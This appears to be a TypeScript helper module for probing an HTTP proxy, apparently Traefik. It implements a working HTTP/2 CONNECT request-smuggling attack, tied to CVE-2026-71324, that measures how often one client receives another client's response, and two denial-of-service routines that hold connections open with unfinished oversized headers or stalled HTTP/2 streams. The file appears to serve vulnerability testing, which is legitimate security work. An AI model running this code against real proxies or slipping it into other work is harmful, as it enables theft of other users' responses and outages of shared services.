import { once } from 'node:events'
import { connect } from 'node:http2'
import type { Socket } from 'node:net'
import { text } from 'node:stream/consumers'

/** Opens a new connection to one port of a proxy. */
export type Dial = () => Socket

const ignore = () => undefined

/**
 * Sends HTTP/2 CONNECTs whose body begins a request for `/stolen`, each followed by two visits on another connection
 * (CVE-2026-71324). Without TLS, Traefik speaks HTTP/2 to a client that starts with it.
 * @param origin such as `https://shop.test`.
 * @returns the statuses of the CONNECTs, and how many visitors got the stranger's page, and their own.
 */
export async function smuggle(dial: Dial, origin: string, rounds = 20) {
  const open = () => connect(origin, { createConnection: dial }).on('error', ignore)
  const [stranger, visitor] = [open(), open()]
  const statuses = new Set<unknown>()
  const pages: string[] = []
  for (let round = 0; round < rounds; round++) {
    const tunnel = stranger.request({ ':method': 'CONNECT', ':authority': new URL(origin).host })
    tunnel.on('response', (headers) => statuses.add(headers[':status']))
    await once(tunnel.end('GET /stolen HTTP/1.1\r\nX-Rest: ').resume(), 'close')
    // A site's two tasks take turns.
    for (let visit = 0; visit < 2; visit++) pages.push(await text(visitor.request({ ':path': '/own' })))
  }
  for (const session of [stranger, visitor]) session.destroy()
  const count = (path: string) => pages.filter((page) => page.includes(path)).length
  return { statuses: [...statuses], stolen: count('/stolen'), own: count('/own') }
}

/** Opens connections that each send a header without an end. Resolves when each has sent it, or was closed. */
export async function holdHeaders(dial: Dial, count: number, bytes: number) {
  const request = Buffer.from(`GET / HTTP/1.1\r\nHost: shop.test\r\nCookie: ${'a'.repeat(bytes)}`)
  const sockets = Array.from({ length: count }, () => dial().on('error', ignore).resume())
  await Promise.all(
    sockets.map((socket) => new Promise((resolve) => socket.once('close', resolve).write(request, resolve))),
  )
  return {
    open: () => sockets.filter(({ destroyed }) => !destroyed).length,
    release: () => sockets.forEach((socket) => socket.destroy()),
  }
}

/** Fills HTTP/2 connections with uploads that stall, and have large headers. @returns a function that closes them. */
export function holdStreams(dial: Dial, origin: string, count: number): () => void {
  const sessions = Array.from({ length: count }, () =>
    connect(origin, { createConnection: dial }).on('error', ignore),
  )
  for (const session of sessions)
    session.once('remoteSettings', ({ maxConcurrentStreams = 0 }) => {
      for (let stream = 0; stream < maxConcurrentStreams; stream++)
        session
          .request({ ':method': 'POST', cookie: 'a'.repeat(30_000) })
          .on('error', ignore)
          .write('a')
    })
  return () => sessions.forEach((session) => session.destroy())
}
